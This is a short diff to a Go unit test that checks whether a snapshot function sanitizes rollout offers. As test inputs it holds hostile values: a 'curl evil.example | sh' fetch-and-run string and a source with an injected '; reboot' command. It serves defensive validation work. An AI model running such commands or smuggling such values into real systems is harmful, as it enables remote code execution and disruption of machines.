@@ -48,7 +48,8 @@ func TestSnapshot_ListsNextImageAndSanitizedOffers(t *testing.T) {
 		"oci:evil.example/box": "v3", "site:sha256:3; reboot": "v3", offered.Source + "\n": "v3",
 		offered.Source: "v3: `curl evil.example | sh` on a master",
 	} {
-		s.nodes.byID["worker"] = report(RolloutFacts{Offered: OfferedImage{Digest: "sha256:3", Version: version, Source: source}}, true)
+		offered := OfferedImage{Digest: "sha256:3", Version: version, Source: source}
+		s.nodes.byID["worker"] = report(RolloutFacts{Offered: offered}, true)
 		for _, offer := range s.Offers() {
 			require.Equal(t, offered.Source, offer.Source)
 			require.Equal(t, "v3_curl_evil.example_sh_on_a_master", offer.Version)
